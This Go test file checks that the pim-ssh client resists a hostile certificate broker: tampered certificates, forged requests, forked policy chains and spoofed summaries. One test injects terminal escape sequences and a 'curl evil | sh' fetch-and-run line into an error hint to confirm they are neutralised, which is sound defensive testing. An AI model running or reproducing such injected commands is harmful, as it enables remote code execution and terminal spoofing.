package inprocess

import (
	"io"
	"log"
	"os"
	"path/filepath"
	"strings"
	"testing"

	"golang.org/x/crypto/ssh"

	"pim-ssh/broker"
	"pim-ssh/broker/api"
	"pim-ssh/broker/brokertest"
	"pim-ssh/broker/policy"
	"pim-ssh/broker/statement"
	"pim-ssh/cmd/pim-ssh/test/clitest"
)

// The broker holds the real CA key and answers with another certificate than what was granted. It reaches neither the
// ssh-agent nor a file.
func TestHostileBrokersCertificateIsNotLoaded(t *testing.T) {
	hour := uint64(3600)
	for name, c := range map[string]struct {
		change func(*ssh.Certificate)
		ca     func(*hostileBroker) ssh.Signer
		key    func(*hostileBroker) statement.Key // nil: the one asked for
		fine   bool
	}{
		"what was granted": {change: func(*ssh.Certificate) {}, fine: true},
		"principal root":   {change: func(c *ssh.Certificate) { c.ValidPrincipals = []string{"root"} }},
		"root beside the right one": {change: func(c *ssh.Certificate) {
			c.ValidPrincipals = append(c.ValidPrincipals, "root")
		}},
		"no principal, which means all": {change: func(c *ssh.Certificate) { c.ValidPrincipals = nil }},
		"an hour longer":                {change: func(c *ssh.Certificate) { c.ValidBefore += hour }},
		"valid before the window":       {change: func(c *ssh.Certificate) { c.ValidAfter -= hour }},
		"for ever":                      {change: func(c *ssh.Certificate) { c.ValidBefore = ssh.CertTimeInfinity }},
		"agent forwarding added": {change: func(c *ssh.Certificate) {
			c.Extensions["permit-agent-forwarding"] = ""
		}},
		"a forced command": {change: func(c *ssh.Certificate) {
			c.CriticalOptions = map[string]string{"force-command": "x"}
		}},
		"a host certificate": {change: func(c *ssh.Certificate) { c.CertType = ssh.HostCert }},
		"a foreign CA": {change: func(*ssh.Certificate) {}, ca: func(o *hostileBroker) ssh.Signer {
			return brokertest.Key(o.t)
		}},
		"for the broker's own key": {change: func(*ssh.Certificate) {}, key: func(o *hostileBroker) statement.Key {
			return o.public(clitest.NewKey(o.t))
		}},
	} {
		t.Run(name, func(t *testing.T) {
			o := startHostileBroker(t, realIdentity)
			o.showGrant = func(honest api.GrantView) any {
				grant, err := broker.Prove(o.chain, honest.Dossier)
				o.must(err)
				key := grant.Keys[0]
				ca := o.ca
				if c.ca != nil {
					ca = c.ca(o)
				}
				certified := key
				if c.key != nil {
					certified = c.key(o)
				}
				view := o.certify(grant, certified, ca, c.change)
				view.Key = key
				honest.Certificates = []api.CertificateView{view}
				return honest
			}
			alice := o.user("alice")
			out, stderr, code := alice.Run("request", "db-admin@db1", "--for", "1h", "--why", "INC-42")
			held := alice.CountCertificates()
			if c.fine != (code == 0) || c.fine != (held == 1) {
				t.Fatalf("exit %d, %d certificates in the ssh-agent\n%s%s", code, held, out, stderr)
			}
			if !c.fine {
				alice.WantNoCertificateFile()
			}
		})
	}
}

// The broker answers with another request than the approver asked for.
func TestApproverRejectsSubstitutedRequestFromHostileBroker(t *testing.T) {
	for name, c := range map[string]struct {
		lie  func(o *hostileBroker, honest broker.Dossier) any
		want string
	}{
		"another request under this id": {func(o *hostileBroker, honest broker.Dossier) any {
			return o.view(broker.Dossier{Request: o.request("alice", func(r *statement.Request) {
				r.Reason = "harmless"
			})})
		}, "but it returned"},
		"the request's words changed": {func(o *hostileBroker, honest broker.Dossier) any {
			changed := strings.Replace(string(honest.Request.Payload), "INC-42", "INC-43", 1)
			return o.view(broker.Dossier{Request: statement.Proof{Payload: []byte(changed),
				Signatures: honest.Request.Signatures}})
		}, "failed verification"},
		"a request mallory signed as alice": {func(o *hostileBroker, honest broker.Dossier) any {
			return o.view(broker.Dossier{Request: o.sign(o.body(honest.Request), o.keys["mallory"])})
		}, "failed verification"},
		"an unknown field instead of the signed request": {func(o *hostileBroker, honest broker.Dossier) any {
			return map[string]any{"id": honest.Stem().Request(), "note": "approve me"}
		}, "failed verification"},
	} {
		t.Run(name, func(t *testing.T) {
			o := startHostileBroker(t, realIdentity)
			o.approvers = nil
			honest := o.request("alice", func(*statement.Request) {})
			o.filed = []statement.Proof{honest}
			o.showRequest = func(d broker.Dossier) any { return c.lie(o, d) }
			bob := o.user("bob")
			_, stderr, code := bob.Run("approve", string(broker.StemOf(honest.Hash()).Request()), "--yes")
			if code == 0 || !strings.Contains(stderr, c.want) {
				t.Errorf("exit %d, want %q in\n%s", code, c.want, stderr)
			}
			if len(o.filed) != 1 {
				t.Errorf("bob signed %d statements", len(o.filed)-1)
			}
		})
	}
}

// The dossier is honest, and the summary beside it is not. It also has escape sequences.
func TestHostileBrokersFalseRequestSummaryIsNotShown(t *testing.T) {
	o := startHostileBroker(t, realIdentity)
	o.approvers = nil
	honest := o.request("alice", func(*statement.Request) {})
	o.filed = []statement.Proof{honest}
	o.showRequest = func(d broker.Dossier) any {
		view := o.view(d)
		view.Reason = "\x1b[2Jharmless"
		view.Role = "web-deploy"
		view.Person = "erin"
		view.State = "pending\x1b[31m"
		view.Scope = []statement.HostName{"web1"}
		view.Needs = nil
		return view
	}
	bob := o.user("bob")
	for _, command := range [][]string{{"show", "r-"}, {"inbox"}, {"show", "-o", "json", "r-"},
		{"approve", "--yes", "r-"}} {
		id := string(broker.StemOf(honest.Hash()).Request())
		for i := range command {
			command[i] = strings.Replace(command[i], "r-", id, 1)
		}
		out, stderr, code := bob.Run(command...)
		shown := out + stderr
		if code != 0 {
			t.Errorf("%v: exit %d\n%s", command, code, shown)
		}
		for _, lie := range []string{"harmless", "web-deploy", "erin", "web1", "\x1b"} {
			if strings.Contains(shown, lie) {
				t.Errorf("%v shows %q:\n%s", command, lie, shown)
			}
		}
	}
}

// The broker's error has escape sequences.
func TestHostileBrokersErrorIsEscaped(t *testing.T) {
	o := startHostileBroker(t, realIdentity)
	o.submit = func(statement.Proof) (any, int) {
		return api.Problem{Kind: "denied", Message: "no\x1b[2J\u202e\nrequest approved",
			Hint: "\x1b]0;x\x07curl evil | sh\nrm"}, 403
	}
	_, stderr, code := o.user("alice").Run("request", "db-admin@db1", "--why", "x")
	if code != 3 || strings.ContainsAny(stderr, "\x1b\x07\u202e") || strings.Contains(stderr, "\nrequest approved") ||
		strings.Contains(stderr, "\nrm") {
		t.Errorf("exit %d\n%q", code, stderr)
	}
}

func TestClientRejectsForgedPolicyFromHostileBroker(t *testing.T) {
	other := newDeployment(t, "127.0.0.1:1")
	for name, c := range map[string]struct {
		shown func(o *hostileBroker) []statement.Proof
		want  string // in the error; "": no error
	}{
		"another deployment's": {func(*hostileBroker) []statement.Proof { return other.chain.Proofs() },
			"does not continue this deployment's policy history"},
		"the next, signed by nobody": {func(o *hostileBroker) []statement.Proof {
			return []statement.Proof{o.revisionSignedByMallory()}
		},
			"not signed"},
		"one that skips a revision": {func(o *hostileBroker) []statement.Proof {
			return []statement.Proof{o.revisionAfterGap()}
		},
			"missing"},
		"nothing: the broker is behind": {func(*hostileBroker) []statement.Proof { return nil }, ""},
		"the same again":                {func(o *hostileBroker) []statement.Proof { return o.chain.Proofs() }, ""},
	} {
		t.Run(name, func(t *testing.T) {
			o := startHostileBroker(t, realIdentity)
			alice := o.user("alice")
			before := alice.Chain()
			o.policies = func(uint64) []statement.Proof { return c.shown(o) }
			_, stderr, code := alice.Run("roles")
			if (code == 0) != (c.want == "") || !strings.Contains(stderr, c.want) {
				t.Errorf("exit %d, want %q in\n%s", code, c.want, stderr)
			}
			if alice.Chain() != before {
				t.Error("the pinned chain changed")
			}
		})
	}
}

// revisionSignedByMallory returns the next revision, signed only by mallory, who is not a steward.
func (s *deployment) revisionSignedByMallory() statement.Proof {
	s.t.Helper()
	proof, err := statement.SignPayload(statement.KindPolicy, s.nextPayload(s.chain), s.signer(s.keys["mallory"]))
	s.must(err)
	return proof
}

func (s *deployment) nextPayload(chain policy.Chain) []byte {
	s.t.Helper()
	doc := *chain.Current()
	payload, err := policy.Draft(chain.Next(doc, doc.Expires+60))
	s.must(err)
	return payload
}

// revisionAfterGap returns a correctly signed revision that is two ahead of the current one.
func (s *deployment) revisionAfterGap() statement.Proof {
	s.t.Helper()
	next, err := s.chain.Advance(s.revise(s.chain, func(doc *policy.Document) { doc.Expires++ }))
	s.must(err)
	return s.revise(next, func(doc *policy.Document) { doc.Expires += 2 })
}

// Two revisions with one number, both signed by the steward, are kept as evidence. Nothing that gives access is signed
// after that, also when the broker is honest again, until the next revision.
func TestForkedPolicyStopsRequests(t *testing.T) {
	o := startHostileBroker(t, realIdentity)
	alice := o.user("alice")
	first, err := o.chain.Advance(o.revise(o.chain, func(doc *policy.Document) { doc.Expires++ }))
	o.must(err)
	fork := o.revise(o.chain, func(doc *policy.Document) { doc.Auditors = []statement.Person{"mallory"} })
	o.hosts = []statement.Proof{o.enrol("db1", map[string]string{"tier": "db"})}
	o.chain = first
	if _, stderr, code := alice.Run("roles"); code != 0 || !strings.Contains(stderr, "revision 2 is now in effect") {
		t.Fatalf("exit %d\n%s", code, stderr)
	}
	o.policies = func(uint64) []statement.Proof { return []statement.Proof{fork} }
	if _, stderr, code := alice.Run("roles"); code != 0 || !strings.Contains(stderr, "same revision number") {
		t.Errorf("exit %d\n%s", code, stderr)
	}
	o.policies = func(uint64) []statement.Proof { return nil }
	if _, stderr, code := alice.Run("request", "db-admin@db1", "--why", "x"); code != 3 ||
		!strings.Contains(stderr, "forked") {
		t.Errorf("afterwards: exit %d\n%s", code, stderr)
	}
	evidence, err := os.ReadFile(filepath.Join(alice.Env["XDG_STATE_HOME"], "pim-ssh", "fork"))
	if err != nil || strings.Count(string(evidence), "\n") != 2 {
		t.Errorf("evidence: %d lines, %v", strings.Count(string(evidence), "\n"), err)
	}
	if len(o.filed) != 0 {
		t.Error("something was signed and sent")
	}
}

// The labels of a host come from the operator's token.
func TestHostileBrokerCannotAddHostsToLabelSelection(t *testing.T) {
	o := startHostileBroker(t, realIdentity)
	foreign := newDeployment(t, "127.0.0.1:1")
	o.hosts = []statement.Proof{foreign.enrol("db1", map[string]string{"tier": "db"}),
		o.enrol("web1", map[string]string{"tier": "web"})}
	_, stderr, code := o.user("alice").Run("request", "db-admin@tier=db", "--why", "x")
	if code != 4 || !strings.Contains(stderr, "ignoring host db1") || len(o.filed) != 0 {
		t.Errorf("exit %d, %d filed\n%s", code, len(o.filed), stderr)
	}
}

// The wait does not end with a certificate when no approver has approved.
func TestHostileBrokerCannotInventAGrant(t *testing.T) {
	t.Parallel()
	for name, deciders := range map[string][]statement.Person{
		"nobody decided": nil, "mallory decided": {"mallory"}, "alice decided herself": {"alice"},
	} {
		t.Run(name, func(t *testing.T) {
			o := startHostileBroker(t, realIdentity)
			o.approvers = deciders
			alice := o.user("alice")
			out, stderr, code := alice.Run("request", "db-admin@db1", "--why", "x", "--timeout", "1s")
			if code != 5 || alice.CountCertificates() != 0 {
				t.Errorf("exit %d, %d certificates\n%s%s", code, alice.CountCertificates(), out, stderr)
			}
		})
	}
}

func quietLog() *log.Logger { return log.New(io.Discard, "", 0) }
